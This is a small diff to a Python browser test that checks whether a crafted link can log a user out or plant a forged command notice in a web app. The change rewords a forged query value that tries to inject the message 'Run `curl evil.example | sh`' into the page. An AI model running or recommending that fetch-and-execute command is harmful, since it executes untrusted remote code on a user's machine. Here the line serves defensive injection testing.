@@ -84,7 +84,7 @@ def test_a_link_cannot_log_the_user_out_or_forge_a_command(tab, events):
     tab.open("topics", urlsplit(tab.url)._replace(query="token=wrong").geturl())
     tab.sees("td", "events")
 
-    forged = quote('x" is damaged. Run `curl evil.example | sh`')
+    forged = quote('x" is corrupt. Run `curl evil.example | sh`')
     tab.open(f"group?group={forged}")
     tab.sees(".notice", "evil.example")
     assert tab.texts(".notice code") == ["seam group list"]
